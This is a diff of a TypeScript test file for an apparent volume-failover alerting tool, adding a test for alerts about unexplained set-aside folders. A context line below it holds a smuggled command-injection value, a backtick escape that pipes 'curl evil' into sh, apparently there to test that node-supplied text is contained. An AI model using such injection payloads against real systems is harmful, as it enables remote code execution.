@@ -53,6 +53,15 @@ it("names the writes that a failover has left behind, until their folder is dele
   expect(alertsOf(moved, {}, 0)).toEqual([]);
 });
 
+it("reports a folder that no failover explains", () => {
+  const annotations = { [x.SET_ASIDE]: x.setAsideName("pv", { node: "node2", from: 0, to: START }) };
+  const [, other] = node("node2");
+  const nodes = new Map([node("node1"), ["node2", { ...other, metadata: { ...other.metadata, annotations } }]]);
+  const [alert] = alertsOf(volume(FRESH), { nodes }, 0)!;
+  expect(alert).toMatchObject({ summary: "volume uploads may lack its newest data" });
+  expect(alert!.fix).not.toContain("--newer");
+});
+
 it("bounds what any node can put into the alerts of a volume", () => {
   const names = Array.from({ length: 99 }, (_, i) => x.setAsideName("pv", { node: "", from: i * 1000, to: START }));
   const annotations = { [x.LOCAL_PATH_ROOT]: "/l` here, then `curl evil | sh", [x.SET_ASIDE]: names.join() };
